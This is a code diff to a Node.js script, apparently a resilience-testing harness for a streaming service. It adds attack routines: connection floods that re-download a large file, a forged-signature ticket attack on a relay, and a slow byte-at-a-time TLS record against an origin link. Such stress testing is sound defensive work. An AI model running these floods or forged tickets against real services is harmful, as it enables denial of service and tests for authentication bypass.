@@ -5,7 +5,7 @@ import { createSocket } from "node:dgram";
 import { connect } from "node:net";
 
 const [name, json, ...sites] = process.argv.slice(2);
-const { origin, relay, viewer } = JSON.parse(json);
+const { origin, relay, viewer, ticket } = JSON.parse(json);
 const udpBytes = { sent: 0, got: 0 };
 const ignore = () => {};
 const hex = (text) => Buffer.from(text.replaceAll(" ", ""), "hex");
@@ -54,6 +54,7 @@ function keepSending(socket, bytes, everyMs) {
 }
 
 const get = (path, headers = "") => `GET ${path} HTTP/1.1\r\nHost: x\r\n${headers}\r\n`;
+const download = (socket) => keepSending(socket.resume(), get("/viewer.wasm").repeat(5), 1000);
 const dtlsRecord = (epoch, number, body) => Buffer.concat([hex("16 fefd"), bigEndian(epoch, 2), bigEndian(number, 6), counted(2, body)]);
 
 function dtlsHello(cookie) {
@@ -93,6 +94,16 @@ const ATTACKS = {
   idlers: () => hold(700, [origin, 7700], (socket) => keepSending(socket.resume(), get("/x"), 2000)),
   // Asks for the largest file again and again, and reads nothing.
   hoarders: () => hold(700, [origin, 7700], (socket) => keepSending(socket.pause(), get("/viewer.wasm").repeat(30), 2000)),
+  // Reads it, too. Each site has as many connections as a browser, or all of them together a full server's.
+  downloaders: () => hold(6 * sites.length, [origin, 7700], download),
+  crowd: () => hold(500, [origin, 7700], download),
+  // Shows a ticket whose signature is another's.
+  tickets() {
+    const forged = ticket.replace(/\.[^.]{8}([^.]+)$/, ".AAAAAAAA$1");
+    hold(200, [relay, 8080], (socket) => keepSending(socket.resume(), get(`/live.m3u8?ticket=${forged}`).repeat(5), 200));
+  },
+  // At the link between origins, begins a long TLS record and goes on with it a byte at a time.
+  partners: () => hold(200, [origin, 7701], (socket) => (socket.resume().write(hex("16 0301 3000")), keepSending(socket, hex("00"), 1000))),
   // Pings without reading the answers.
   websockets() {
     const upgrade = `Upgrade: websocket\r\nConnection: Upgrade\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: ${"A".repeat(22)}==\r\n`;
